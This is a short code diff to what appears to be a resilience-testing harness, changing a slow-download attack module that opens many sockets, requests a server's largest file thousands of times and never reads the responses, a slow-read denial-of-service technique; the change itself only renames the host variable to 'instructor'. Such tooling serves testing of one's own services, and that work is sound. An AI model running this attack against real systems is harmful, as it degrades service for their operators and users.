@@ -22,10 +22,10 @@ export const slowDownloads: Attack = {
   tried: 'the largest file of the pages is asked for thousands of times, and none is read',
   async run({ victim }) {
     const { url } = victim
-    const { host, port } = new URL(url)
+    const { host: instructor, port } = new URL(url)
     const before = await victim.health()
     const lines: Socket[] = []
-    const question = `GET ${largest()} HTTP/1.1\r\nHost: ${host}\r\n\r\n`
+    const question = `GET ${largest()} HTTP/1.1\r\nHost: ${instructor}\r\n\r\n`
     const beganMs = performance.now()
     try {
       for (let n = 0; n < LINES; n++)
